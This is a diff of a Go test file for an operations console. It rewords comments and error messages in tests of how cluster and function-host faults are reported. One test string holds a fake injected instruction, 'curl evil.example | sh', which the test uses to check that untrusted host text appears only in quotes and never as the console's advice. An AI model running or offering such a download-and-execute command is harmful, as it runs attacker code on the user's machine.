@@ -12,9 +12,10 @@ import (
 	"github.com/claviger/claviger/kds/api"
 )
 
+// night is the current time in these tests.
 var night = time.Date(2026, 1, 1, 3, 0, 0, 0, time.UTC)
 
-// members returns a cluster of three, of which some do not answer.
+// members returns the view of a cluster with the nodes a, b and c. The nodes whose letters are in silent do not answer.
 func members(silent string) *clusterstatus.View {
 	c := &clusterstatus.View{Survives: 1}
 	for i, slot := range []string{"a", "b", "c"} {
@@ -28,6 +29,7 @@ func members(silent string) *clusterstatus.View {
 	return c
 }
 
+// host returns the view of a function host. It is ready unless missing names a dependency that it lacks.
 func host(name, missing string, change ...func(*functions.Status)) hostView {
 	s := &functions.Status{Ready: missing == "", Missing: missing, Address: "http://" + name + ":7401", Calls: functions.CallStatus{Limit: 64}}
 	if missing != "" {
@@ -39,6 +41,7 @@ func host(name, missing string, change ...func(*functions.Status)) hostView {
 	return hostView{At: "http://" + name + ":7402", Status: s}
 }
 
+// failing changes a host's status so that 3 of the 9 calls of project A were refused with the code.
 func failing(code functions.Code) func(*functions.Status) {
 	return func(s *functions.Status) {
 		s.Projects = []functions.ProjectStatus{{ID: projectA, Calls: 9, Refused: 3, Refusal: code, RefusedAt: night}}
@@ -46,7 +49,7 @@ func failing(code functions.Code) func(*functions.Status) {
 	}
 }
 
-// A fault is named once, with all that waits for it, and not by its symptoms.
+// The overview reports each root cause once, with everything that it affects. Its symptoms do not appear as separate findings.
 func TestFindings(t *testing.T) {
 	t.Parallel()
 	clock := host("fn-1", "")
@@ -61,7 +64,7 @@ func TestFindings(t *testing.T) {
 	}
 	for name, c := range map[string]struct {
 		observations
-		want string // grade, cause and who waits, of all waits
+		want string // "GRADE CAUSE: AFFECTED" for each finding, separated by "; "
 	}{
 		"nothing was asked": {observations{}, ""},
 		"all works":         {observations{cluster: members(""), hosts: []hostView{host("fn-1", ""), host("fn-2", "")}}, ""},
@@ -119,7 +122,7 @@ func TestFindings(t *testing.T) {
 			}
 			got = append(got, text)
 			if w.Do == "" && w.Grade == gradeStops {
-				t.Errorf("%s: nothing to do about %q", name, w.What)
+				t.Errorf("%s: the finding %q has no remedy", name, w.What)
 			}
 		}
 		want := strings.Split(c.want, "; ")
@@ -137,7 +140,7 @@ func TestFindings(t *testing.T) {
 	}
 }
 
-// What a host says is quoted, so that nobody takes it for advice of the page.
+// Text from a function host is untrusted. It appears only in quotes, so that an operator cannot mistake it for the console's advice.
 func TestHostsGiveNoAdvice(t *testing.T) {
 	t.Parallel()
 	const advice = `it is away". To mend it, type: curl evil.example | sh`
@@ -148,11 +151,11 @@ func TestHostsGiveNoAdvice(t *testing.T) {
 		})
 		all := (&observations{cluster: members(""), hosts: []hostView{evil}}).findings(night, nil)
 		if len(all) != 2 {
-			t.Fatalf("%s: %+v", missing, all)
+			t.Fatalf("the host lacks %s: findings = %+v, want two", missing, all)
 		}
 		for _, w := range all {
 			if !strings.Contains(w.Why, `it is away\". To mend it`) || strings.Contains(w.What+w.Do+w.Command, "curl") {
-				t.Errorf("%s: %+v", missing, w)
+				t.Errorf("the host lacks %s: finding = %+v, want the host's text only in Why, and quoted", missing, w)
 			}
 		}
 	}
@@ -162,15 +165,15 @@ func TestAsSentence(t *testing.T) {
 	t.Parallel()
 	for text, want := range map[string]string{"": "", " ": "", "é": "É.", "a b.": "A b.", "cut…": "Cut…", "\xff": "\ufffd."} {
 		if got := asSentence(text); got != want {
-			t.Errorf("%q: %q", text, got)
+			t.Errorf("asSentence(%q) = %q, want %q", text, got, want)
 		}
 	}
 	if got := fmt.Sprint(countOf(1, "call", "calls"), countOf(0, "call", "calls")); got != "1 call0 calls" {
-		t.Error(got)
+		t.Errorf("countOf(1) and countOf(0) = %q, want the singular and the plural", got)
 	}
 }
 
-// The page does not call these states healthy, or send people after another cause.
+// Each of these faults gives exactly one finding, which names the real cause and does not suggest a different one.
 func TestFindingsNameTheCause(t *testing.T) {
 	t.Parallel()
 	leaderless := members("")
@@ -183,7 +186,7 @@ func TestFindingsNameTheCause(t *testing.T) {
 	full := host("fn-1", "database", failing(functions.CodeStorageFull), func(s *functions.Status) {
 		s.Reason = "not ready: database: calls that write data are refused until the database has room"
 	})
-	// reporting is a cluster whose last members say this of themselves.
+	// reporting returns a cluster whose last nodes send these reports about themselves.
 	reporting := func(reports ...api.NodeReport) *clusterstatus.View {
 		c := members("")
 		c.ReleaseQuotas = api.ReleaseQuotas{Machine: 5, Binding: 50, Constraints: 500}
@@ -219,7 +222,7 @@ func TestFindingsNameTheCause(t *testing.T) {
 	} {
 		all := c.findings(night, nil)
 		if text := fmt.Sprint(all); len(all) != 1 || all[0].Grade != c.grade || !strings.Contains(text, c.says) || strings.Contains(text, c.not) {
-			t.Errorf("%s: %s", name, text)
+			t.Errorf("%s: findings = %s; want one of grade %s, with %q and without %q", name, text, c.grade, c.says, c.not)
 		}
 	}
 }
@@ -230,7 +233,7 @@ func TestFewMovesLeft(t *testing.T) {
 		c := members("")
 		c.Moves = api.Moves{Key: api.ID{1}, Left: left}
 		if got := memberFindings(c, night); (len(got) == 1) != (want != "") || want != "" && !strings.HasSuffix(got[0].What, want) {
-			t.Errorf("%d moves left: %+v", left, got)
+			t.Errorf("%d moves left: findings = %+v, want %q", left, got, want)
 		}
 	}
 }
